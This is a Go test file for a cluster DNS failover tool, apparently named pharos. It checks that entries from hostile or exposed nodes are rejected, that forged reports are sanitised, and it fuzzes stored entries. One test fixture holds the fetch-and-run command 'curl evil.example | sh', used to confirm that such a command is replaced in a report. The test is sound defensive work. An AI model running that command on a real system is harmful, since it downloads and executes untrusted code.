package node

import (
	"crypto/ed25519"
	"encoding/json"
	"errors"
	"fmt"
	"log/slog"
	"os"
	"slices"
	"strings"
	"testing"
	"testing/fstest"
	"time"

	"github.com/google/go-cmp/cmp"

	"github.com/scloudstack/pharos/cluster"
	"github.com/scloudstack/pharos/database/failover"
	"github.com/scloudstack/pharos/dnsserver"
	"github.com/scloudstack/pharos/integration/testkit"
	"github.com/scloudstack/pharos/internal/api"
	"github.com/scloudstack/pharos/internal/config"
	"github.com/scloudstack/pharos/internal/engine"
	"github.com/scloudstack/pharos/internal/summary"
	"github.com/scloudstack/pharos/plan"
	"github.com/scloudstack/pharos/policy"
	"github.com/scloudstack/pharos/policy/decide"
	"github.com/scloudstack/pharos/replication"
	"github.com/scloudstack/pharos/zones"
)

// edit replaces texts in the configuration: each old text is followed by the new text.
func (r *rig) edit(pairs ...string) {
	r.t.Helper()
	text, err := os.ReadFile(r.configPath())
	if err != nil {
		r.t.Fatal(err)
	}
	r.write("pharos.yaml", strings.NewReplacer(pairs...).Replace(string(text)))
}

// sign stores and sends an entry without any check, like an intruder with the node's key.
func (r *rig) sign(kind policy.Kind, key, value string) {
	r.t.Helper()
	if err := r.node.storeEntry(r.t.Context(), policy.Entry{Kind: kind, Key: key, Author: "mallory", Value: []byte(value)}, false); err != nil {
		r.t.Fatal(err)
	}
}

// authors returns the nodes that have written the stored entries of some kinds.
func (r *rig) authors(kinds ...policy.Kind) (nodes []policy.NodeID) {
	r.t.Helper()
	list, err := r.node.loop.query(r.t.Context(), func(l *loop, _ time.Time) []policy.Entry { return l.stored(kinds...) })
	if err != nil {
		r.t.Fatal(err)
	}
	for _, e := range list {
		nodes = append(nodes, e.Stamp.Node)
	}
	return nodes
}

// Two hostile nodes with real keys send entries over gossip: a1 is exposed, and r1 has only the role dns.
func TestHostileNodes(t *testing.T) {
	t.Parallel()
	c := newTestCluster(t)
	exposed, honest, nameServer := c["a1"], c["b1"], c["r1"]
	honest.edit("a1: {", "a1: {exposed: true, ", "b1: {", "b1: {roles: [dns, probe, plan], ", "r1: {", "r1: {roles: [dns], ")
	c.start(t, "a1", "b1", "r1")
	c.all(t, addrA, "a1", "b1", "r1")

	const run = `{"id":"p-1","plan":"p","kind":"failover","from":["city-a"],"to":"remote","state":"running"}`
	testkit.Until(t, "b1 reports both nodes", func() bool { // an entry is lost if it is sent before gossip is open
		exposed.sign(policy.KindOverride, "service/shop", `{"addresses":["192.0.2.66"],"unlisted":true}`)
		exposed.sign(policy.KindSent, "down/shop", `{"problem":"down"}`)
		nameServer.sign(policy.KindRun, "p-1", run)
		alarms := honest.alarms()
		return slices.Contains(alarms, "entries/denied/a1") && slices.Contains(alarms, "entries/denied/r1")
	})
	if got := honest.authors(policy.KindOverride, policy.KindSent, policy.KindRun); len(got) > 0 {
		t.Errorf("b1 has entries of %v, expected none", got)
	}
	if text := honest.metrics(); !strings.Contains(text, "\npharos_entries_denied_total ") || strings.Contains(text, "pharos_entries_denied_total 0\n") {
		t.Error("no metric counts the rejected entries")
	}

	// The audit of the exposed node is accepted, but is no source of events.
	exposed.node.record(t.Context(), cluster.Record{Who: "ann", What: "order", Subject: "invented"})
	testkit.Until(t, "b1 has the audit record", func() bool {
		page, err := honest.node.Audit(t.Context(), api.AuditQuery{Node: "a1", Kind: "order", Limit: 1})
		return err == nil && len(page.Records) == 1
	})
	events, err := honest.node.Events(t.Context(), time.Time{}, time.Now().Add(time.Hour))
	if err != nil || slices.ContainsFunc(events, func(e api.Event) bool { return e.Title == "invented" }) {
		t.Errorf("found the events %+v, %v, expected none of the exposed node", events, err)
	}

	// A node without other roles accepts orders, and the exposed node follows them.
	if _, err := nameServer.order(policy.Order{Kind: policy.KindOverride, Key: "name/www.shop.example.", Override: &policy.Override{Site: "city-b"}}); err != nil {
		t.Fatal(err)
	}
	c.all(t, addrB, "a1", "b1", "r1")
}

// An exposed node starts and reloads without any secret of the configuration, and refers operators
// to the other nodes.
func TestExposedNodeNeedsNoSecrets(t *testing.T) {
	t.Parallel()
	r := newTestCluster(t)["a1"]
	const roles = "roles: [dns, probe, replicate], "
	r.edit("a1: {", "a1: {exposed: true, ", "b1: {", "b1: {"+roles, "r1: {", "r1: {"+roles, "\nservices:", fmt.Sprintf(`
alarms: {webhook: {url_file: hook.url}, heartbeat: {url_file: beat.url}, exec: [/usr/local/bin/page]}
api: {listen: ["127.0.0.1:%d"], tls: {cert_file: api.crt, key_file: api.key}, tokens_file: tokens}
encryption: {key_file: recovery.key}
databases: {orders: {engine: postgresql, members: [{site: city-b, dsn_file: b.dsn}, {site: remote, dsn_file: r.dsn}]}}
stores:
  main: {s3: {endpoint: "https://127.0.0.1:1", bucket: main, credentials_file: s3.keys}}
  copy: {s3: {endpoint: "https://127.0.0.1:1", bucket: copy, credentials_file: s3.keys}}
datasets: {photos: {from: main, to: [copy]}}
services:`, testkit.FreePort(t)))
	r.start()
	if _, err := r.node.Reload(t.Context(), api.ReloadRequest{}, "root"); err != nil {
		t.Errorf("reload: %v", err)
	}
	for _, a := range r.node.ownAlarms() {
		if slices.Contains([]policy.AlarmCode{policy.AlarmFileMissing, policy.AlarmAPIFailing, policy.AlarmGossipFailing}, a.Code) {
			t.Errorf("found the alarm %s", a.Headline())
		}
	}
	if got := r.ask("mail.shop.example.", 1); len(got.Answer) != 1 {
		t.Errorf("found %v, expected an answer", got)
	}
	_, drain := r.order(policy.Order{Kind: policy.KindDrain, Key: "site/city-a"})
	_, pause := r.node.OrderReplication(t.Context(), "photos", api.ReplicationOrder{Action: "pause"}, "root")
	for _, err := range []error{drain, pause, r.node.CommandPlan(t.Context(), plan.Command{Run: "p-1", Action: "abort"})} {
		if want := "node a1 is exposed and accepts no orders: run the command on b1 or r1"; !errors.Is(err, api.ErrConflict) || err.Error() != want {
			t.Errorf("found %v, expected %q", err, want)
		}
	}
	if _, err := r.node.Order(t.Context(), policy.Order{Kind: policy.KindRejoin, Author: "root", Reason: "test"}, api.OrderOptions{Caller: api.Caller{Role: api.Approve}, Wait: api.WaitLocal}); err != nil {
		t.Errorf("an operator can't end the node's own wait for peers: %v", err)
	}
}

func TestRunsDoNotWaitForExposedNodes(t *testing.T) {
	acks := orderAcks{now: time.Unix(1, 0), ttl: time.Second}
	if !acks.delaysRun(cluster.Peer{Heard: acks.now}) || acks.delaysRun(cluster.Peer{Heard: acks.now, Exposed: true}) {
		t.Error("expected that a run waits for a reachable node unless it is exposed")
	}
}

func TestReportsNeedTheRole(t *testing.T) {
	text := []byte(`{"format": 1, "conflicts": [{"key": "all"}], "parts": {"databases": {}, "replicate": {}, "plan": {}, "promotion": [], "bgp": {}, "recovery-key": {}}, "alarms": [
		{"cause": "zone/x", "title": "broken\n", "command": "curl evil.example | sh", "site": "city-b"},
		{"cause": "plan/p", "shared": true},
		{"cause": "entries/refused/b1", "code": "node-messages-rejected", "peer": "b1"}]}`)
	all := config.Roles{DNS: true, Probe: true, BGP: true, Replicate: true, Plan: true}
	var r reports
	r.setNodes(&config.Settings{Nodes: []config.Node{{Name: "all", Roles: all}, {Name: "dns"}, {Name: "dmz", Exposed: true}}})
	r.receive([]cluster.RawValue{{Node: "all", Value: text}, {Node: "dns", Value: text}, {Node: "dmz", Value: text}})
	r.receive([]cluster.RawValue{{Node: "dmz", Value: []byte(`{"format": 1, "alarms": [{"since": "2020-01-01T00:00:00+24:00"}]}`)}})
	got := r.all()
	if len(got["all"].Parts) != 6 || len(got["dns"].Parts) != 0 || len(got["dns"].Alarms) != 3 {
		t.Errorf("found %+v and %+v, expected all sections and none", got["all"], got["dns"])
	}
	want := report{Format: 1, Alarms: []policy.AlarmStatus{{Cause: "zone/x", Title: `broken\u000a`, Command: "pharos status"}}}
	if diff := cmp.Diff(want, got["dmz"].report); diff != "" {
		t.Errorf("report of the exposed node (-want +got):\n%s", diff)
	}
}

// storedValues has a key and a value for each kind of entry.
var storedValues = map[policy.Kind][2]string{
	policy.KindOverride:    {"service/shop", `{"addresses":["192.0.2.1","fe80::1%eth0","::ffff:192.0.2.2"],"ttl_ns":9223372036854775807}`},
	policy.KindDrain:       {"endpoint/shop/city-a", `{}`},
	policy.KindReturn:      {"shop", `{"to":"city-b"}`},
	policy.KindGate:        {"freeze", `{"open":false}`},
	policy.KindAck:         {"quorum", ``},
	policy.KindSiteLost:    {"city-a", ``},
	policy.KindActiveMetro: {"shop", `{"metro":"nowhere"}`},
	policy.KindRejoin:      {"a1", ``},
	policy.KindBlock:       {"a1/city-b", ``},
	policy.KindMove:        {"shop/" + policy.Stamp{}.String(), `{"service":"shop","set":["203.0.113.20"],"history":[{"endpoint":"203.0.113.20","ramp":true,"percent":-7}]}`},
	policy.KindOverrideEnd: {policy.Stamp{Wall: 1, Node: "a1"}.String(), `{"override":"all"}`},
	policy.KindDrill:       {"p-2", `{"id":"p-2","plan":"p","kind":"drill","owner":"a","to":"remote","state":"running","step":"check","drill":{"dir":"/nowhere"}}`},
	policy.KindRun:         {"p-1", `{"id":"p-1","plan":"p","kind":"failover","from":[],"to":"remote","state":"running","services":["shop"],"low_ttl":true}`},
	policy.KindRunCommand:  {"p-1", `{"run":"p-1","action":"confirm"}`},
	policy.KindApproval:    {"p-1/ann", `{"run":"p-1","user":{"name":"ann"},"question":{"terms":{"operators":-1}}}`},
	policy.KindBypass:      {"a1/0", `{"subject":"\u0000","at":"2020-01-01T00:00:00+24:00"}`},
	policy.KindPrimary:     {"orders", `{"database":"orders"}`},
	policy.KindRoles:       {"orders", `{"primary":"nowhere","replicas":["city-b",""],"down":{"city-a":"2020-01-01T00:00:00Z"}}`},
	policy.KindPromotion:   {"orders/0", `{"id":"0","database":"orders","opened":"2020-01-01T00:00:00+24:00"}`},
	policy.KindDirection:   {"a1/photos", `{"source":"copy","since":"2020-01-01T00:00:00+24:00"}`},
	policy.KindCopy:        {"photos/city-a", `{"from":"nowhere","until":"2020-01-01T00:00:00+24:00"}`},
	policy.KindCopyRequest: {"photos", `{"from":""}`},
	policy.KindAddresses:   {"shop/lb.example", `{"addresses":["","127.0.0.1","fe80::1%eth0","203.0.113.10"]}`},
	policy.KindSerial:      {"shop.example.", `{"digest":"0"}`},
	policy.KindText:        {"a/t.shop.example./a1/0", `{"key":"a","name":"t.shop.example.","value":"AP8="}`},
	policy.KindSent:        {"down/shop", `{"problem":"down","cleared":true}`},
	policy.KindAudit:       {"a1/7c1f/9", `{"time":"2020-01-01T00:00:00+24:00","what":"order","cut":{"through":8}}`},
	"of-tomorrow":          {"", "\x00"},
}

func TestNodeStartsWithAnyEntries(t *testing.T) {
	t.Parallel()
	r := newRig(t)
	r.edit("a1: {site: city-a}", "a1: {site: city-a, roles: [dns, probe, plan]}")
	r.start()
	for kind, v := range storedValues {
		r.sign(kind, v[0], v[1])
	}
	r.restart()
	if got := r.authors(policy.KindRun, "of-tomorrow"); len(got) != 2 {
		t.Errorf("found entries of %v, expected the run and the unknown kind", got)
	}
	if _, err := json.Marshal(r.status()); err != nil || !strings.Contains(r.answer(), "192.0.2.1") {
		t.Errorf("found the error %v and the answer %s, expected the override", err, r.answer())
	}
}

func TestDrillCannotTakeTheCommandsOfARun(t *testing.T) {
	t.Parallel()
	r := newRig(t)
	r.edit("a1: {site: city-a}", "a1: {site: city-a, roles: [dns, probe, plan, replicate]}")
	r.start()
	r.sign(policy.KindRun, "p-1", `{"id":"p-1","plan":"p","kind":"failover","from":["city-a"],"to":"remote","state":"done"}`)
	for _, id := range []string{"p-1", "p-2"} {
		r.sign(policy.KindDrill, id, `{"id":"`+id+`","plan":"p","kind":"drill","owner":"a1","state":"failed","drill":{"dir":"/x","result":"failed"}}`)
		if err := r.node.CommandPlan(t.Context(), plan.Command{Run: id, Action: "abort"}); strings.Contains(fmt.Sprint(err), "drill") != (id == "p-2") {
			t.Errorf("%s: found %v", id, err)
		}
	}
}

// FuzzStoredEntry starts the engine with a signed entry of any kind, and passes the result to the
// DNS server, the status and the audit. FuzzRecords in plan executes the records of runs.
func FuzzStoredEntry(f *testing.F) {
	for _, kind := range policy.Kinds(func(policy.KindInfo) bool { return true }) {
		v := storedValues[kind]
		f.Add(string(kind), v[0], []byte(v[1]), uint64(0), false)
	}
	f.Add(string(policy.KindOverride), "name/*.new.SHOP.example", []byte(`{"addresses":["::ffff:192.0.2.2","fe80::1%eth0"],"ttl_ns":-1,"plain":true}`), uint64(0), false)
	settings, _, err := config.Load("pharos.yaml", config.Options{FS: fstest.MapFS{"pharos.yaml": {Data: []byte(`
sites: {city-a: {metro: city}, city-b: {metro: city}, remote: {metro: far, role: standby}}
nodes: {a1: {site: city-a}}
dns: {zones: [{name: shop.example., file: shop.zone}]}
safety: {freeze: {gate: open}}
services:
  shop:
    names: [www.shop.example.]
    endpoints: [{site: city-a, address: 203.0.113.10}, {site: city-b, address: 203.0.113.20}, {site: remote, address: 198.51.100.10}]
    return: {policy: ramp, over: 1h}
`)}}})
	if err != nil {
		f.Fatal(err)
	}
	zone, _, err := zones.Parse("shop.example.", strings.NewReader(fmt.Sprintf(rigZone, 1, "")), "shop.zone", zones.Options{})
	if err == nil {
		zone, err = zone.WithNames("www.shop.example.")
	}
	if err != nil {
		f.Fatal(err)
	}
	key, now := ed25519.NewKeyFromSeed(make([]byte, ed25519.SeedSize)), time.Date(2026, 3, 1, 0, 0, 0, 0, time.UTC)
	replica := cluster.Config{Cluster: "test", Self: "a1", Key: key, Members: members(settings, key)}
	author, _, err := cluster.New(replica, nil, now)
	if err != nil {
		f.Fatal(err)
	}
	f.Fuzz(func(t *testing.T, kind, key string, value []byte, rank uint64, deleted bool) {
		entry := policy.Entry{Kind: policy.Kind(kind), Key: key, Value: value, Rank: rank, Deleted: deleted, Author: "ann", Stamp: policy.Stamp{Wall: now.UnixMilli(), Node: "a1"}}
		sealed, err := author.Seal([]policy.Entry{entry})
		if err != nil {
			return // no node stores it
		}
		e, ready, err := engine.New(engine.Config{Replica: replica, Policy: settings.Policy, Sealed: sealed, Stored: decide.Stored{LastServed: now}}, now)
		if err != nil {
			t.Fatal(err)
		}
		server, err := dnsserver.New(settings.DNS, slog.New(slog.DiscardHandler), nil)
		if err != nil {
			t.Fatal(err)
		}
		server.Set(dnsserver.Data{Zones: new(zones.Editor).Apply([]*zones.Zone{zone}, ready.Revision.Records), Revision: ready.Revision})
		status, stored := e.State.Status(now), []policy.Entry{entry}
		shown := []any{status, summary.New(status, nil), e.State.Notified(), replication.Directions(stored), failover.Reports(stored, "orders"), auditPage(cluster.Records(stored), api.AuditQuery{Limit: 1}), auditVerdict(cluster.Verify(stored))}
		if _, err := json.Marshal(shown); err != nil {
			t.Error(err)
		}
		if _, err := cluster.NewAudit(cluster.AuditConfig{Chain: "a1/7c1f", Clock: &cluster.Clock{Node: "a1"}}, stored); err != nil {
			t.Error(err)
		}
	})
}

func TestRecordsOfRemovedNodesAndRevokedKeysAreNoEvents(t *testing.T) {
	now := time.Unix(1_900_000_000, 0)
	key := func(name policy.NodeID) ed25519.PrivateKey {
		return ed25519.NewKeyFromSeed(fmt.Appendf(nil, "%32s", name))
	}
	public := func(name policy.NodeID) ed25519.PublicKey { return key(name).Public().(ed25519.PublicKey) }
	cfg := cluster.Config{Cluster: "test", Members: map[policy.NodeID]cluster.Member{}, Former: map[policy.NodeID][]ed25519.PublicKey{}}
	start := func(self policy.NodeID, stored []*cluster.Sealed) *cluster.Replica {
		cfg.Self, cfg.Key = self, key(self)
		r, _, err := cluster.New(cfg, stored, now)
		if err != nil {
			t.Fatal(err)
		}
		return r
	}
	var stored []*cluster.Sealed
	for _, id := range []policy.NodeID{"removed", "revoked", "honest"} {
		cfg.Members[id], cfg.Former[id] = cluster.Member{PublicKey: public(id)}, []ed25519.PublicKey{public(id)}
		stamp := policy.Stamp{Wall: now.UnixMilli(), Node: id}
		list := []policy.Entry{{Kind: policy.KindAudit, Key: string(id) + "/aa/1", Stamp: stamp, Value: []byte(`{"what":"order"}`)}}
		if id == "honest" {
			list = append(list, policy.Entry{Kind: policy.KindRevoke, Key: policy.Revocation{Node: "revoked", Key: public("revoked")}.String(), Stamp: stamp.Next(id)})
		}
		sealed, err := start(id, nil).Seal(list)
		if err != nil {
			t.Fatal(err)
		}
		stored = append(stored, sealed...)
	}
	delete(cfg.Members, "removed")
	cfg.Members["revoked"] = cluster.Member{PublicKey: public("new")}
	r := start("honest", stored)
	if got := eventRecords(r, cfg.Members, time.Time{}); len(r.AuditEntries()) != 3 || len(got) != 1 || got[0].Stamp.Node != "honest" {
		t.Errorf("found %v among %d records, expected that of the honest node among 3", got, len(r.AuditEntries()))
	}
}
